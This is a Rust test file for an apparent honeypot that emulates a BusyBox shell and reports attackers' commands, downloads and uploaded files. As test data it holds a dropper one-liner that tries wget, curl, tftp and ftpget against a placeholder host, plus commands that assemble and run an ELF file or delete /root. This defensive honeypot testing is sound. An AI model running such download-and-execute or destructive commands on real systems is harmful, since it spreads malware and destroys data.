//! Answers, and what is reported of them.

use crate::{connect, machine, run, visit, visitor};
use netguard_persona::{Observation, Shell};
use std::sync::mpsc::Receiver;

fn files(observed: &Receiver<Observation>) -> Vec<String> {
    let files = observed.try_iter().filter_map(|observation| match observation {
        Observation::File { path, content } => Some(format!("{path} {}", content.escape_ascii())),
        _ => None,
    });
    files.collect()
}

#[test]
fn commands_are_answered_as_recorded_from_busybox() {
    let (machine, mut differing) = (machine(0), String::new());
    for (record, source) in include_str!("recorded.txt").split("\n$ ").skip(1).zip(0..) {
        let (line, expected) = record.trim_end().split_once('\n').unwrap();
        let output =
            visit(&machine, source).shell("root", false).run(line.replace('␤', "\n").as_bytes(), b"");
        let answer = format!(
            "{}[{}]",
            String::from_utf8_lossy(&[output.stdout, output.stderr].concat()),
            output.status
        );
        differing
            .extend((answer != expected).then(|| format!("$ {line}\n{answer}\nexpected:\n{expected}\n")));
    }
    assert!(differing.is_empty(), "{differing}");
}

#[test]
fn a_terminal_has_prompts_continued_lines_and_inner_shells() {
    let mut shell = visit(&machine(0), 0).shell("admin", true);
    let mut screen = String::new();
    for line in ["enable", "cd /tmp", "cat >a <<END", "$USER", "END", "cat b a", ">b; ls", "true | sh"] {
        screen += &format!("{}{line}\n", shell.prompt());
        screen += str::from_utf8(&shell.run(line.as_bytes(), b"").stdout).unwrap();
    }
    let expected = "~ # enable\n-sh: enable: not found\n~ # cd /tmp\n/tmp # cat >a <<END\n> $USER\n> END\n/tmp # cat b a\n\
        cat: can't open 'b': No such file or directory\nadmin\n/tmp # >b; ls\na  b\n/tmp # true | sh\n";
    assert_eq!(screen, expected);
    assert_eq!(
        ["sh", "exit", "(exit)", "exit"].map(|line| shell.run(line.as_bytes(), b"").exits),
        [false, false, false, true]
    );
}

#[test]
fn downloads_are_reported_and_fail() {
    let (visit, observed) = connect(&machine(0), visitor(0));
    let line = "cd /tmp; h=192.0.2.9; wget -O x $h/a || curl -so x https://$h/b || busybox tftp -gr c $h 6969 \
        || tftp $h -c get d || ftpget -u u -p p $h x e || echo failed *";
    assert!(run(&visit, line).starts_with("failed *\n"));
    let urls = ["http://H/a", "https://H/b", "tftp://H:6969/c", "tftp://H/d", "ftp://H/e"];
    assert_eq!(observed.try_recv(), Ok(Observation::Command { input: line.to_owned() }));
    assert_eq!(
        Vec::from_iter(observed.try_iter()),
        urls.map(|url| Observation::Download { url: url.replace('H', "192.0.2.9") })
    );
}

#[test]
fn a_file_from_many_commands_is_reported_once_when_it_is_complete() {
    for last in ["./a", "chmod +x a; ./a; rm a", "sh a", "rm -r /root", "mv a b", ">a", "exit", ""] {
        let (visit, observed) = connect(&machine(0), visitor(0));
        for piece in [r"\x7fELF", r"\x00\xff", r"\n"] {
            run(&visit, &format!("echo -ne '{piece}' >> a"));
        }
        assert_eq!(files(&observed), [""; 0]);
        run(&visit, last);
        let before_end = files(&observed);
        drop(visit);
        assert_eq!(before_end.is_empty(), last.is_empty(), "{last}");
        assert_eq!([before_end, files(&observed)].concat(), [r"/root/a \x7fELF\x00\xff\n"], "{last}");
    }
}

#[test]
fn uploads_and_piped_scripts_are_reported_at_once() {
    let (visit, observed) = connect(&machine(0), visitor(0));
    let mut shell = visit.shell("root", false);
    let lines = ["cd /tmp; cat > a", "sh", "dd of=a", "cat a", "echo | cat", "sh -c id", "cat <a"];
    assert_eq!(
        lines.map(|line| Shell::reads_stdin(line.as_bytes())),
        [true, true, true, false, false, false, false]
    );
    assert_eq!(
        ["~", ".", "/tmp/", "/etc/passwd", "a"].map(|path| shell.is_directory(path)),
        [true, true, true, false, false]
    );
    shell.run(lines[0].as_bytes(), b"\xfe");
    assert!(shell.store("b", b"id".to_vec()) && !shell.store("/none/c", b"3".to_vec()));
    shell.run(b"cat b | sh", b"");
    assert_eq!(files(&observed), [r"/tmp/a \xfe", "/tmp/b id", "/none/c 3", "/dev/stdin id"]);
}
